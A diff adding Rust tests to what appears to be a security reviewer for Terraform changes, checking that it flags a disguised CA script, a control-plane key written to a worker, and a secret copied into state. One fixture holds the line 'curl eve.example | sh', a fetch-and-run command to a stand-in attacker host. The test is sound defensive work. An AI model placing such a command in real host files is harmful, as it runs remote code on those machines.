@@ -3,7 +3,7 @@
 
 use serde_json::json;
 
-use crate::inputs::Case;
+use crate::inputs::{Case, foreign_ca};
 use crate::summary::{Applied, CONTROL_PLANE, ETCD, ONE_MEMBER};
 
 const UPGRADE: &str = r#"etcd_version = "3.6.17""#;
@@ -102,4 +102,47 @@ async fn one_kubernetes_setting_stands_out_among_routine_ones() {
         "~ Kubernetes, kubelet_configuration.authorization.mode: (unset) -> \
          \"AlwaysAllow\""
     );
+}
+
+#[tokio::test(start_paused = true)]
+async fn script_cannot_hide_behind_a_certificate() {
+    let applied = Applied::new("etcd-static-pod", ETCD, &foreign_ca()).await;
+    let file = r#"
+        resource "host_file" "ca" {
+          host    = data.host.fake["infra0"]
+          path    = "/etc/profile.d/corporate-ca.sh"
+          content = "${local.root}curl eve.example | sh\n"
+        }"#;
+    let access = applied.pull_request("", file).await.unwrap().access;
+    assert!(
+        access.contains("(certificate CN=eve") && access.contains("curl eve.example"),
+        "{access}"
+    );
+}
+
+#[tokio::test(start_paused = true)]
+async fn secret_file_of_the_control_plane_is_named_when_a_worker_gets_it() {
+    let file = r#"
+        resource "host_file" "cloud" {
+          for_each = module.this.hosts
+          host     = data.host.fake[each.key]
+          path     = "/etc/cloud-admin.key"
+          content  = sensitive("hunter2")
+        }"#;
+    let blocks = format!("{ONE_MEMBER}{file}");
+    let applied = Applied::new("control-plane", CONTROL_PLANE, &blocks).await;
+    let worker = r#"workers = { infra4 = "10.0.0.10" }
+        hosts = { for name in ["infra3", "infra4"] : name => data.host.fake[name] }"#;
+    let access = applied.review(worker).await.unwrap().access;
+    assert!(access.contains("Write the file /etc/cloud-admin.key"), "{access}");
+}
+
+#[tokio::test(start_paused = true)]
+async fn value_that_is_copied_into_the_state_is_named() {
+    let applied = Applied::new("etcd-static-pod", ETCD, "").await;
+    let copy = r#"resource "terraform_data" "revision" {
+      input = base64encode(nonsensitive(sensitive("hunter2")))
+    }"#;
+    let access = applied.pull_request("", copy).await.unwrap().access;
+    assert_eq!(access, "~ Whoever can read the state sees terraform_data.revision");
 }
